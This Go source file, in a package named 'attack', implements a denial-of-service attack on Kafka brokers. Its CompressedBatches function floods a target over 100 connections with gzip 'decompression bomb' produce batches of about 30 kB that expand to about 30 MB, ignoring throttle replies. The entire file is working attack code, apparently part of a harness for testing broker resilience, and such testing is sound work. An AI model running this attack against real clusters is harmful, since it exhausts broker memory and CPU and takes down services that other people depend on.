package attack

import (
	"bytes"
	"compress/gzip"
	"context"
	"sync"
	"time"

	"github.com/twmb/franz-go/pkg/kmsg"
)

// CompressedBatches produces on 100 connections, without a pause, batches of some
// 30 kB that decompress to 30 MB. It ignores the throttle times that it is told.
func CompressedBatches(ctx context.Context, t Target) error {
	req := kmsg.NewPtrProduceRequest()
	req.Version, req.Acks = 9, -1
	req.Topics = []kmsg.ProduceRequestTopic{{
		Topic: t.Topic, Partitions: []kmsg.ProduceRequestTopicPartition{{Records: compressedBatch()}},
	}}
	return crowd(ctx, 100, t.dial, ignoringReplies(frame(req)))
}

var compressedBatch = sync.OnceValue(func() []byte { return gzippedZeros(60, 500_000) })

// Prepare does ahead what would otherwise be the first part of an attack's time. With
// the race detector on busy cores, compressing that batch can take longer than an attack lasts.
func Prepare() { compressedBatch() }

// gzippedZeros returns a batch of count records, whose values are all zeros.
func gzippedZeros(count, valueBytes int) []byte {
	var records bytes.Buffer
	zipper := gzip.NewWriter(&records)
	for i := range int32(count) {
		r := kmsg.Record{OffsetDelta: i, Value: make([]byte, valueBytes)}
		r.Length = int32(len(r.AppendTo(nil)) - 1) // all but the length itself
		zipper.Write(r.AppendTo(nil))
	}
	zipper.Close()

	const gzipped = 1
	now := time.Now().UnixMilli()
	return sealed(&kmsg.RecordBatch{
		Magic: 2, Attributes: gzipped, FirstTimestamp: now, MaxTimestamp: now,
		ProducerID: -1, ProducerEpoch: -1, FirstSequence: -1,
		NumRecords: int32(count), LastOffsetDelta: int32(count - 1), Records: records.Bytes(),
	})
}
